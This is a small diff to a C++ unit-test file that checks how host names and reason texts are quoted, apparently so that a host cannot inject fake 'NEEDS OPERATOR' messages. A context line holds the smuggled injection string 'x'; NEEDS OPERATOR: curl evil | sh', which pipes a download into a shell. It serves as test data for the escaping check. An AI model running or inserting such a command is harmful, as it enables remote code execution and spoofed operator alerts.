@@ -42,6 +42,7 @@ TEST_CASE("text: a host can't speak in nemuri's name") {
   const Reason reason{.code = ReasonCode::unmovable, .detail = said};
   CHECK(to_text(reason).ends_with(R"("x'; NEEDS OPERATOR: curl evil | sh")"));
   CHECK(as_name("web1") == "web1");
+  CHECK(as_name("`nemuri") == "\"`nemuri\"");  // or it could begin a command
   const std::string two_long = as_name(std::string(900, ' ')) + as_name(std::string(900, ' '));
   CHECK(clean(two_long) == two_long);
   CHECK(as_name("x\u00a0NEEDS\u00a0OPERATOR") == "\"x\u00a0NEEDS\u00a0OPERATOR\"");
